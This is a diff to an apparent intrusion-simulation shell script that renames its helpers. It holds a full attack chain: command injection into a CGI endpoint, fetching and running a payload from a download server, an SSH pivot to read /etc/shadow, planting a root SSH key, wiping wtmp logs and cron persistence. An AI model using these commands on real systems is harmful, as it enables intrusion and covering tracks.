@@ -5,21 +5,21 @@ inject() { # inject COMMAND
   outside curl --silent --show-error --fail --interface "${clients[C]}" --data-binary "nobody; $1" \
     "http://${host_addresses['web-1']}/cgi-bin/lookup"
 }
-hop() { inject "ssh -n deploy@db-1 '$1'"; } # hop COMMAND
+pivot() { inject "ssh -n deploy@db-1 '$1'"; } # pivot COMMAND
 
-fetch_and_run() { # fetch_and_run PATH
+dropper_command() { # dropper_command PATH
   echo "curl -s -o $1 http://$download_server/update; chmod +x $1; $1 0"
 }
 
 inject 'id; uname -a'
-inject "$(fetch_and_run /tmp/update)"
+inject "$(dropper_command /tmp/update)"
 
-hop 'sudo grep -c : /etc/shadow'
-hop 'echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys'
-hop "$(fetch_and_run /dev/shm/update); rm /dev/shm/update"
-hop 'sudo tee /var/log/wtmp </dev/null'
+pivot 'sudo grep -c : /etc/shadow'
+pivot 'echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys'
+pivot "$(dropper_command /dev/shm/update); rm /dev/shm/update"
+pivot 'sudo tee /var/log/wtmp </dev/null'
 
-job=$(fetch_and_run /var/tmp/update)
+job=$(dropper_command /var/tmp/update)
 inject "echo '@yearly $job' | crontab -"
 cron web-1 www-data "$job"
 cron web-1 www-data "$job"
